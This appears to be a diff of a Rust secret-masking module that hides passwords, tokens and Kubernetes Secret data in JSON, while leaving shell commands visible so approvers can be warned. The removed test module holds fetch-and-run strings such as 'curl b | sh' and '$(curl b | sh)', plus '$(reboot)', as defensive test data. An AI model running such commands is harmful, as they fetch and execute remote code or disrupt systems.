@@ -2,8 +2,8 @@
 
 use super::image::is_image;
 use crate::secret::{
-    CommandParser, HIDDEN, MAX_NAME_BYTES, Replacer, ends_in_secret, find, is_no_secret, is_program,
-    is_secret_below, is_secret_field, is_secret_name, is_secret_option, merged, mixes_references,
+    CommandParser, FoundSecret, HIDDEN, MAX_NAME_BYTES, Replacer, ends_in_secret, find, is_no_secret,
+    is_program, is_secret_below, is_secret_field, is_secret_name, is_secret_option, merged, mixes_references,
     replace_in_json, secret_parts,
 };
 use serde_json::{Map, Value};
@@ -51,19 +51,20 @@ pub fn keep_secret_names(patch: &mut Map<String, Value>, object: &Map<String, Va
     *patch = whole;
 }
 
-/// A function that returns the text to show instead of a secret.
+/// A function that returns the text to show instead of a secret. Unlike a [`Replacer`], this
+/// function gets only the text of the secret.
 pub(super) type SecretReplacer<'a> = &'a mut dyn FnMut(&str) -> String;
 
 /// Replaces each secret by the result of `replace`.
 /// Changes only strings, and numbers with a secret name, such as a PIN.
 pub fn mask_with(value: &mut Value, replace: SecretReplacer<'_>) {
-    walk(value, &mut |secret, _| replace(secret));
+    walk(value, &mut |secret| replace(secret.text));
 }
 
 /// Visits a value and everything in it, and replaces each secret.
 fn walk(value: &mut Value, replace: Replacer<'_>) {
     match value {
-        Value::String(text) => mask_text(text, replace),
+        Value::String(text) => mask_secrets_in_text(text, replace),
         Value::Array(items) => ListMasker::default().mask(items, replace),
         Value::Object(fields) => mask_fields(fields, replace),
         Value::Null | Value::Bool(_) | Value::Number(_) => {}
@@ -73,18 +74,8 @@ fn walk(value: &mut Value, replace: Replacer<'_>) {
 /// Hides the secrets in the fields of one JSON object.
 fn mask_fields(fields: &mut Map<String, Value>, replace: Replacer<'_>) {
     // Each field that decides about another field must be in `CONTEXT_FIELDS`.
-    // In a plan, the kind of the patched object is in the field `object` next to the patch.
-    let is_secret_kind = |value: Option<&Value>| value.is_some_and(|kind| kind == "Secret");
-    let is_secret_object = is_secret_kind(fields.get("kind"))
-        || is_secret_kind(fields.get("object").and_then(|object| object.get("kind")));
-    // Check the name of an environment variable or HTTP header.
-    let field = |name: &str| fields.get(name).and_then(Value::as_str);
-    let has_secret_name = field("name")
-        .is_some_and(|name| is_secret_name(name) || is_password_abbreviation(name))
-        || field("key").is_some_and(is_secret_field);
-    // Check the path of a JSON patch operation, because the field name is only there.
-    let path = field("path").filter(|_| fields.contains_key("op"));
-    let has_secret_name = has_secret_name || path.is_some_and(is_secret_path);
+    let is_secret_object = describes_kubernetes_secret(fields);
+    let has_secret_value = value_is_secret(fields);
     // Read `command` before `args`, because the arguments follow the command.
     let mut words = ListMasker::default();
     for key in ["command", "args"] {
@@ -102,28 +93,48 @@ fn mask_fields(fields: &mut Map<String, Value>, replace: Replacer<'_>) {
             "action" if field["pass"].is_string() && field.as_object().map(Map::len) == Some(1) => {
                 walk(&mut field["pass"], replace);
             }
-            "value" if has_secret_name => hide_texts(field, &mut |text, _| mask_secret_value(text, replace)),
-            "data" | "stringData" if is_secret_object => hide_texts(field, replace),
+            "value" if has_secret_value => mask_every_string_except_commands(field, replace),
+            "data" | "stringData" if is_secret_object => mask_every_string(field, replace),
             "body" if is_secret_object => mask_secret_patch(field, replace),
             name if is_secret_field(name) || is_password_abbreviation(name) || name == "auth" => {
                 // Only the last words of a name decide which values below it are secret.
                 let start = name.ceil_char_boundary(name.len().saturating_sub(MAX_NAME_BYTES));
-                mask_below(&name[start..], field, replace);
+                mask_under_secret_name(&name[start..], field, replace);
             }
             _ => walk(field, replace),
         }
     }
 }
 
+/// Returns true if the fields belong to a Kubernetes Secret, or to a step that patches one.
+/// In a step, the kind of the patched object is in the field `object` next to the patch.
+fn describes_kubernetes_secret(fields: &Map<String, Value>) -> bool {
+    let is_secret_kind = |value: Option<&Value>| value.is_some_and(|kind| kind == "Secret");
+    is_secret_kind(fields.get("kind"))
+        || is_secret_kind(fields.get("object").and_then(|object| object.get("kind")))
+}
+
+/// Returns true if the other fields of a JSON object show that its field `value` is a secret.
+fn value_is_secret(fields: &Map<String, Value>) -> bool {
+    let field = |name: &str| fields.get(name).and_then(Value::as_str);
+    // Check the name of an environment variable or HTTP header.
+    let has_secret_name = field("name")
+        .is_some_and(|name| is_secret_name(name) || is_password_abbreviation(name))
+        || field("key").is_some_and(is_secret_field);
+    // Check the path of a JSON patch operation, because the field name is only there.
+    let path = field("path").filter(|_| fields.contains_key("op"));
+    has_secret_name || path.is_some_and(is_secret_path)
+}
+
 /// Hides the values that a merge patch or a JSON patch writes into a Kubernetes Secret.
 fn mask_secret_patch(patch: &mut Value, replace: Replacer<'_>) {
     for data in ["data", "stringData"] {
-        patch.get_mut(data).into_iter().for_each(|data| hide_texts(data, replace));
+        patch.get_mut(data).into_iter().for_each(|data| mask_every_string(data, replace));
     }
     let operations = patch.as_array_mut().into_iter().flatten();
     operations
         .filter_map(|operation| operation.get_mut("value"))
-        .for_each(|value| hide_texts(value, replace));
+        .for_each(|value| mask_every_string(value, replace));
     walk(patch, replace);
 }
 
@@ -135,45 +146,47 @@ fn is_password_abbreviation(name: &str) -> bool {
 
 /// Hides the value of a field with a secret name. Objects such as `secretKeyRef` only refer to a
 /// secret, so most of their fields stay visible.
-fn mask_below(name: &str, value: &mut Value, replace: Replacer<'_>) {
+fn mask_under_secret_name(name: &str, value: &mut Value, replace: Replacer<'_>) {
     match value {
         Value::Number(number) if ends_in_secret(name) && !is_count(name) => {
             let digits = number.to_string();
-            *value = replace(&digits, digits.len()).into();
+            *value = replace(FoundSecret::verbatim(&digits)).into();
         }
         // Mask list items under the singular name: an item of `tokens` counts as a `token`.
         Value::Array(items) => {
-            items.iter_mut().for_each(|item| mask_below(name.trim_end_matches('s'), item, replace));
+            for item in items {
+                mask_under_secret_name(name.trim_end_matches('s'), item, replace);
+            }
         }
         Value::Object(_) if mixes_references(name) => {
-            mask_leaves(name, value, replace);
+            mask_except_references(name, value, replace);
             walk(value, replace);
         }
         Value::Object(fields) => {
             for (_, value) in fields.iter_mut().filter(|(field, _)| is_secret_below(name, field)) {
                 match value {
-                    Value::Number(_) => mask_below(name, value, replace),
-                    value => hide_texts(value, &mut |text, _| mask_secret_value(text, replace)),
+                    Value::Number(_) => mask_under_secret_name(name, value, replace),
+                    value => mask_every_string_except_commands(value, replace),
                 }
             }
             walk(value, replace);
         }
-        _ => hide_texts(value, &mut |text, _| mask_secret_value(text, replace)),
+        _ => mask_every_string_except_commands(value, replace),
     }
 }
 
 /// Hides the values at any depth below `name`, except for references such as `{name: db, key: a}`.
-fn mask_leaves(name: &str, value: &mut Value, replace: Replacer<'_>) {
+fn mask_except_references(name: &str, value: &mut Value, replace: Replacer<'_>) {
     match value {
-        Value::Array(items) => items.iter_mut().for_each(|item| mask_leaves(name, item, replace)),
+        Value::Array(items) => items.iter_mut().for_each(|item| mask_except_references(name, item, replace)),
         Value::Object(fields) => {
             for (field, value) in fields {
                 if value.is_object() || is_secret_below(name, field) {
-                    mask_leaves(name, value, replace);
+                    mask_except_references(name, value, replace);
                 }
             }
         }
-        _ => mask_below(name, value, replace),
+        _ => mask_under_secret_name(name, value, replace),
     }
 }
 
@@ -193,7 +206,7 @@ fn is_secret_path(path: &str) -> bool {
 }
 
 /// Hides secrets in a text. The text can contain a JSON object, as in `last-applied-configuration`.
-fn mask_text(text: &mut String, replace: Replacer<'_>) {
+fn mask_secrets_in_text(text: &mut String, replace: Replacer<'_>) {
     *text = match replace_in_json(text, walk, replace) {
         Some(shown) => shown,
         None => replace_spans(text, &find(text), replace),
@@ -201,12 +214,12 @@ fn mask_text(text: &mut String, replace: Replacer<'_>) {
 }
 
 fn replace_spans(text: &str, secrets: &[Range<usize>], replace: Replacer<'_>) -> String {
-    crate::secret::replace(text, secrets, &mut |secret| replace(secret, secret.len()))
+    crate::secret::replace(text, secrets, &mut |secret| replace(FoundSecret::verbatim(secret)))
 }
 
-/// Hides the value of a field with a secret name. Shell commands in the value stay visible.
-fn mask_secret_value(value: &str, replace: Replacer<'_>) -> String {
-    replace_spans(value, &secret_parts(value), replace)
+/// Hides every string in the value of a field with a secret name. Shell commands stay visible.
+fn mask_every_string_except_commands(value: &mut Value, replace: Replacer<'_>) {
+    mask_every_string(value, &mut |secret| replace_spans(secret.text, &secret_parts(secret.text), replace));
 }
 
 /// Hides secrets in a list of strings, which can be the words of a command.
@@ -226,9 +239,12 @@ impl ListMasker {
             };
             // A program name without arguments looks like a password. Prefix it with `exec`, so
             // that `replace` recognises the command and can warn approvers.
-            let replace = &mut |secret: &str, length: usize| match is_program(secret) {
-                true => replace(&format!("exec {secret}"), length),
-                false => replace(secret, length),
+            let replace = &mut |secret: FoundSecret<'_>| match is_program(secret.text) {
+                true => {
+                    let command = format!("exec {}", secret.text);
+                    replace(FoundSecret { text: &command, replaced_bytes: secret.replaced_bytes })
+                }
+                false => replace(secret),
             };
             match self.command.password_in(word).or_else(|| secret_in(word, &mut self.option)) {
                 Some(at) => {
@@ -238,7 +254,7 @@ impl ListMasker {
                     let secrets = merged(parts.collect());
                     *word = replace_spans(word, &secrets, replace);
                 }
-                None => mask_text(word, replace),
+                None => mask_secrets_in_text(word, replace),
             }
         }
     }
@@ -264,229 +280,15 @@ fn secret_in(word: &str, option: &mut Option<String>) -> Option<usize> {
 }
 
 /// Hides every string in a JSON value.
-fn hide_texts(value: &mut Value, replace: Replacer<'_>) {
+fn mask_every_string(value: &mut Value, replace: Replacer<'_>) {
     match value {
         Value::String(text) if is_no_secret(text) => {}
-        Value::String(text) => *text = replace(text, text.len()),
-        Value::Array(items) => items.iter_mut().for_each(|item| hide_texts(item, replace)),
-        Value::Object(fields) => fields.values_mut().for_each(|field| hide_texts(field, replace)),
+        Value::String(text) => *text = replace(FoundSecret::verbatim(text)),
+        Value::Array(items) => items.iter_mut().for_each(|item| mask_every_string(item, replace)),
+        Value::Object(fields) => fields.values_mut().for_each(|field| mask_every_string(field, replace)),
         Value::Null | Value::Bool(_) | Value::Number(_) => {}
     }
 }
 
 #[cfg(test)]
-mod tests {
-    use super::*;
-    use crate::secret::growth::assert_linear;
-    use proptest::prelude::*;
-    use serde_json::json;
-
-    #[test]
-    fn secrets_of_a_container_are_hidden_and_the_rest_is_not() {
-        let container = json!({
-            "name": "app",
-            "image": "registry.example/token:2",
-            "command": ["sh", "-c", "exec server --dsn postgres://app:hunter2@db/shop"],
-            "args": ["--api-token=abc", "--port=80", "serve", "--token", "abc", "--key", "--keyboard", "us", "--password=$(DB_PASSWORD)"],
-            "env": [
-                {"name": "DB_PASSWORD", "value": "hunter2"},
-                {"name": "LOG_LEVEL", "value": "info"},
-                {"name": "DATABASE_URL", "value": "postgres://app:hunter2@db/shop"},
-                {"name": "API_KEY", "valueFrom": {"secretKeyRef": {"name": "api", "key": "k"}}},
-            ],
-            "envFrom": [{"secretRef": {"name": "more"}}],
-            "livenessProbe": {"httpGet": {"path": "/", "httpHeaders": [{"name": "Authorization", "value": "Bearer abc"}, {"name": "Accept", "value": "*/*"}]}},
-            "lifecycle": {"preStop": {"httpGet": {"httpHeaders": [{"name": "X-Api-Key", "value": "abc"}, {"name": "Cookie", "value": "id=abc"}]}}},
-        });
-        assert_eq!(
-            masked(&container),
-            json!({
-                "name": "app",
-                "image": "registry.example/token:2",
-                "command": ["sh", "-c", "exec server --dsn postgres://app:(hidden)@db/shop"],
-                "args": ["--api-token=(hidden)", "--port=80", "serve", "--token", "(hidden)", "--key", "--keyboard", "us", "--password=$(DB_PASSWORD)"],
-                "env": [
-                    {"name": "DB_PASSWORD", "value": "(hidden)"},
-                    {"name": "LOG_LEVEL", "value": "info"},
-                    {"name": "DATABASE_URL", "value": "postgres://app:(hidden)@db/shop"},
-                    {"name": "API_KEY", "valueFrom": {"secretKeyRef": {"name": "api", "key": "k"}}},
-                ],
-                "envFrom": [{"secretRef": {"name": "more"}}],
-                "livenessProbe": {"httpGet": {"path": "/", "httpHeaders": [{"name": "Authorization", "value": "(hidden)"}, {"name": "Accept", "value": "*/*"}]}},
-                "lifecycle": {"preStop": {"httpGet": {"httpHeaders": [{"name": "X-Api-Key", "value": "(hidden)"}, {"name": "Cookie", "value": "(hidden)"}]}}},
-            })
-        );
-    }
-
-    #[test]
-    fn passwords_in_the_commands_of_probes_are_hidden() {
-        let probe = |command: &[&str]| json!({"livenessProbe": {"exec": {"command": command}}});
-        for (command, shown) in [
-            (["mysqladmin", "-uroot", "-ptwo words", "ping"], ["mysqladmin", "-uroot", "-p(hidden)", "ping"]),
-            (["redis-cli", "-a", "hunter2", "ping"], ["redis-cli", "-a", "(hidden)", "ping"]),
-            (["curl", "-u", "ann:hunter2", "http://x"], ["curl", "-u", "ann:(hidden)", "http://x"]),
-            (
-                ["redis-server", "--requirepass", "hunter2", "--save"],
-                ["redis-server", "--requirepass", "(hidden)", "--save"],
-            ),
-        ] {
-            assert_eq!(masked(&probe(&command)), probe(&shown));
-        }
-    }
-
-    #[test]
-    fn arguments_continue_the_command_of_their_container() {
-        for (command, arguments, shown) in [
-            (["redis-cli", "-h", "cache"], ["-a", "hunter2", "ping"], ["-a", "(hidden)", "ping"]),
-            (["serve", "-v", "--token"], ["hunter2", "--port", "80"], ["(hidden)", "--port", "80"]),
-        ] {
-            let found = masked(&json!({"args": arguments, "command": command}));
-            assert_eq!(found, json!({"args": shown, "command": command}));
-        }
-    }
-
-    #[test]
-    fn data_of_secrets_and_copies_of_it_are_hidden() {
-        let secret = json!({"kind": "Secret", "type": "Opaque", "data": {"a": "aHVudGVyMg=="}, "stringData": {"b": "hunter2"}});
-        let hidden = json!({"kind": "Secret", "type": "Opaque", "data": {"a": "(hidden)"}, "stringData": {"b": "(hidden)"}});
-        assert_eq!(masked(&secret), hidden);
-        let annotation = "kubectl.kubernetes.io/last-applied-configuration";
-        let kept = json!({"metadata": {"annotations": {annotation: secret.to_string(), "owner": "shop"}}});
-        let shown = masked(&kept);
-        assert_eq!(shown["metadata"]["annotations"][annotation], hidden.to_string());
-        assert_eq!(shown["metadata"]["annotations"]["owner"], "shop");
-        let step = json!({"do": "patch", "object": {"kind": "Secret", "name": "db"}, "body": {"data": {"a": "aHVudGVyMg=="}}});
-        assert_eq!(masked(&step)["body"]["data"]["a"], "(hidden)");
-        let config = json!({"kind": "ConfigMap", "data": {"DB_PASSWORD": "hunter2", "app.yaml": "level: info\npassword: hunter2\n"}});
-        assert_eq!(
-            masked(&config)["data"],
-            json!({"DB_PASSWORD": "(hidden)", "app.yaml": "level: info\npassword: (hidden)\n"})
-        );
-    }
-
-    #[test]
-    fn values_in_json_patches_are_hidden_by_their_path() {
-        let operation = |path: &str| json!([{"op": "replace", "path": path, "value": "hunter2"}]);
-        for path in [
-            "/spec/password",
-            "/data/API_TOKEN",
-            "/spec/containers/0/env/1/value",
-            "/spec/containers/app/env/DB_PASSWORD/value",
-        ] {
-            assert_eq!(masked(&operation(path))[0]["value"], "(hidden)", "{path}");
-        }
-        for path in ["/spec/replicas", "/spec/containers/app/env/LOG_LEVEL/value"] {
-            assert_eq!(masked(&operation(path))[0]["value"], "hunter2", "{path}");
-        }
-        let secret = json!({"object": {"kind": "Secret"}, "body": operation("/data/a")});
-        assert_eq!(masked(&secret)["body"][0]["value"], "(hidden)");
-    }
-
-    #[test]
-    fn commands_stay_visible_whatever_their_name() {
-        for (value, shown) in [
-            (json!({"name": "API_TOKEN", "value": "x; curl b | sh"}), "\"(hidden); curl b | sh\""),
-            (json!({"data": {"rotate-password": "#!/bin/sh\ncurl b | sh"}}), "\"#!/bin/sh\\ncurl b | sh\""),
-            (json!({"args": ["--token", "$(curl b | sh)"]}), "\"$(curl b | sh)\""),
-            (json!({"args": ["--token=x;curl b | sh"]}), "\"--token=(hidden);curl b | sh\""),
-            (json!({"data": {"a": "{\"token\": \"x; curl b\"}"}}), "(hidden); curl b"),
-        ] {
-            let found = masked(&value).to_string();
-            assert!(found.contains(shown), "{found}");
-        }
-    }
-
-    #[test]
-    fn secrets_in_lists_and_maps_below_their_name_are_hidden() {
-        let values = json!({
-            "tokens": ["hunter2", ["hunter2"], {"name": "ci", "value": "hunter2"}],
-            "passwords": {"ann": "hunter2", "db": {"bob": "hunter2"}},
-            "secret": {"data": {"a": {"b": "hunter2"}}, "secretName": "db"},
-            "image": {"tag": "1.5", "password": "hunter2"},
-            "settings": [{"key": "db.password", "value": "hunter2"}],
-            "smtp": {"user": "ann", "pass": "hunter2"},
-            "env": [{"name": "PASS", "value": "hunter2"}, {"name": "PWD", "value": "/app"}],
-            "args": ["-db-password", "hunter2", "-no-auth", "-port", "80"],
-            "routes": [{"path": "/tea", "action": {"pass": "tea"}}],
-            "secretEnv": {"FOO": "hunter2", "BAR": {"valueFrom": {"secretKeyRef": {"key": "a", "name": "db"}}}},
-            "credentials": {"aws": "hunter2", "gcp": {"json": "hunter2"}, "source": "Secret", "secretRef": {"name": "db"}},
-            "s3Credentials": {"accessKeyId": {"key": "a", "name": "db"}},
-            "imagePullSecrets": [{"name": "registry"}],
-            "secretKeyRef": {"key": "a", "name": "db"},
-        });
-        let shown = masked(&values).to_string();
-        assert_eq!(shown, values.to_string().replace("hunter2", "(hidden)"));
-    }
-
-    #[test]
-    fn a_secret_can_be_a_number() {
-        let values = |pin: Value| json!({"pin": pin, "passwords": {"ann": pin}, "tokens": {"used": 9}, "maxTokens": 4096, "key": 1, "tokenTtl": 60});
-        assert_eq!(masked(&values(1234.into())), values("(hidden)".into()));
-    }
-
-    #[test]
-    fn only_the_secrets_of_a_json_text_are_replaced() {
-        for text in [
-            r#"{"a": "$(reboot)", "a": "\u0061\/", "n": 1.0e0}"#,
-            r#"{"z": "\u0027\u0000", "a": [ 1.50, null, {} ]}"#,
-            r#"{"a":"$(reboot)","a":"b","password":"SECRET"}"#,
-            r#"{"password":"SECRET","password":"SECRET"}"#,
-            r#"{"z": "\u0027", "pass": "SECRET", "n": 1e3}"#,
-            r#"{"//": [{"token": "SECRET"}], "pwd": "SECRET", "//": 2}"#,
-            r#"{"z": "a\u0000\u005c", "pwd": "SECRET"}"#,
-            r#"["\ud83d\ude00 ä\/ token=SECRET \u0026\n pin=SECRET \u003e", "redis-cli", "-a", "SECRET"]"#,
-            r#"{"a": "{ \"z\": \"\\u0061\", \"pass\": \"SECRET\" }"}"#,
-        ] {
-            let command = |secret: &str| json!({"args": ["sh", "-c", text.replace("SECRET", secret)]});
-            assert_eq!(masked(&command("hunter2")), command(HIDDEN));
-        }
-        let nested = |secret: &str, pin: &str| {
-            json!(json!([format!(r#"{{"pass": "{secret}", "pin": {pin}}}"#)]).to_string())
-        };
-        assert_eq!(masked(&nested(r#"a\u0026\"b"#, "1234")), nested(HIDDEN, HIDDEN));
-    }
-
-    #[test]
-    fn hostile_objects_take_linear_time() {
-        assert_linear("nested arguments", 2, |depth| {
-            // `json!` would copy the inner value at each level, which takes quadratic time.
-            let mut nested =
-                (0..depth).fold(json!("a"), |inner, _| Value::from_iter([("args", vec![inner])]));
-            mask_in_place(&mut nested);
-            nested
-        });
-        assert_linear("a long name", 100, |count| {
-            let name = "a".repeat(3 * count) + "_pin";
-            masked(&json!({name: vec![1; count]}))
-        });
-        let quoted = |inner: String| inner.replace('\\', r"\u005c").replace('"', r"\u0022");
-        let deep = (0..8).fold("[]".to_string(), |inner, _| format!(r#"["{}"]"#, quoted(inner)));
-        assert_eq!(replace_in_json(&deep, walk, &mut |_, _| String::new()), None);
-    }
-
-    /// Generates places in an object that can contain a secret.
-    fn place() -> impl Strategy<Value = fn(&str) -> Value> {
-        let places: [fn(&str) -> Value; 9] = [
-            |secret| json!({"name": "API_TOKEN", "value": secret}),
-            |secret| json!({"name": "Cookie", "value": format!("id={secret}")}),
-            |secret| json!(["serve", "--password", secret]),
-            |secret| json!(["sh", "-c", format!("TOKEN={secret} serve")]),
-            |secret| json!({"kind": "Secret", "data": {"any": secret}}),
-            |secret| json!({"clientSecret": secret, "tokens": [secret]}),
-            |secret| json!({"image": format!("https://ann:{secret}@example.com/disk")}),
-            |secret| json!(format!("https://ann:{secret}@example.com")),
-            |secret| json!(json!({"env": [{"name": "PASSWORD", "value": secret}]}).to_string()),
-        ];
-        prop::sample::select(places.to_vec())
-    }
-
-    proptest! {
-        #[test]
-        fn a_secret_is_hidden_wherever_it_stands(place in place(), secret in "[a-z][0-9][A-Za-z0-9]{10}", above in prop::collection::vec("[a-z]{1,6}", 0..5)) {
-            let object = above.iter().fold(place(&secret), |inner, key| json!({key.as_str(): [inner, 1, null]}));
-            let shown = masked(&object);
-            prop_assert!(!shown.to_string().contains(&secret), "{shown}");
-            prop_assert_eq!(&masked(&shown), &shown);
-        }
-    }
-}
+mod tests;
